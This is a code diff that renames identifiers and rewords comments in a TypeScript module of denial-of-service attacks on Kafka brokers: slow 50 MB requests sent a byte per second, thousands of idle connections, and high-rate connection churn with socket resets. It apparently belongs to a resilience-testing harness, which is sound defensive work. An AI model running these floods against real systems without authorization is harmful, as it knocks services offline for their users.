@@ -3,12 +3,12 @@ import { type Attack, isOver, leftMs } from "../attack.ts";
 import { openSockets, RawSocket, stillOpen } from "./raw-socket.ts";
 import { apiVersionsRequest, lengthOf } from "./requests.ts";
 
-// Connections in numbers, each of which does next to nothing.
+// Attacks that open many connections and do almost nothing on each.
 
 export const slowRequests: Attack = {
   name: "kafka-slow",
-  what: "200 connections that send a request of 50 MB, a byte a second",
-  strike: async (target) => {
+  what: "200 connections send a 50 MB request at one byte per second",
+  run: async (target) => {
     const sockets = await openSockets(target.client, 200);
     for (const socket of sockets) void socket.write(lengthOf(50_000_000));
     while (!isOver(target)) {
@@ -21,8 +21,8 @@ export const slowRequests: Attack = {
 
 export const idleClients: Attack = {
   name: "kafka-idle",
-  what: "2,000 connections that ask for the versions and then nothing",
-  strike: async (target) => {
+  what: "2,000 connections send ApiVersions and then stay idle",
+  run: async (target) => {
     const sockets: RawSocket[] = [];
     while (sockets.length < 2_000 && !isOver(target)) {
       const opened = await openSockets(target.client, 100);
@@ -30,37 +30,37 @@ export const idleClients: Attack = {
       sockets.push(...opened);
     }
     await sleep(leftMs(target));
-    const answered = sockets.filter(({ receivedBytes }) => receivedBytes > 0).length;
+    const responded = sockets.filter(({ receivedBytes }) => receivedBytes > 0).length;
     const open = sockets.filter(({ isOpen }) => isOpen).length;
-    return `${open} of ${sockets.length} open, ${answered} were answered`;
+    return `${open} of ${sockets.length} open, ${responded} received a response`;
   },
 };
 
-const comingPerSecond = 500;
+const connectionsPerSecond = 500;
 const periodMs = 20;
 
-export const comingAndGoing: Attack = {
+export const connectionChurn: Attack = {
   name: "kafka-churn",
-  what: `${comingPerSecond} connections a second that ask for the versions and leave`,
-  strike: async (target) => {
-    let [opened, answered] = [0, 0];
-    const visit = async (): Promise<void> => {
+  what: `${connectionsPerSecond} connections per second send ApiVersions and disconnect`,
+  run: async (target) => {
+    let [opened, responded] = [0, 0];
+    const connectOnce = async (): Promise<void> => {
       const socket = await RawSocket.open(target.client);
       if (socket === null) return;
       opened++;
       await socket.write(apiVersionsRequest);
-      for (let looks = 0; looks < 100 && socket.receivedBytes === 0; looks++) await sleep(10);
-      if (socket.receivedBytes > 0) answered++;
-      socket.reset(); // or the attacker has no ports left after a minute
+      for (let polls = 0; polls < 100 && socket.receivedBytes === 0; polls++) await sleep(10);
+      if (socket.receivedBytes > 0) responded++;
+      socket.reset(); // A normal close would exhaust the attacker's ports within a minute.
     };
-    const visits: Promise<void>[] = [];
+    const attempts: Promise<void>[] = [];
     for (const startMs = Date.now(); !isOver(target); await sleep(periodMs)) {
-      const due = ((Date.now() - startMs) / 1_000) * comingPerSecond;
-      while (visits.length < due) visits.push(visit());
+      const due = ((Date.now() - startMs) / 1_000) * connectionsPerSecond;
+      while (attempts.length < due) attempts.push(connectOnce());
     }
-    await Promise.all(visits);
-    return `${opened} opened, ${answered} answered`;
+    await Promise.all(attempts);
+    return `${opened} opened, ${responded} received a response`;
   },
 };
 
-export const crowdAttacks: readonly Attack[] = [slowRequests, idleClients, comingAndGoing];
+export const connectionAttacks: readonly Attack[] = [slowRequests, idleClients, connectionChurn];
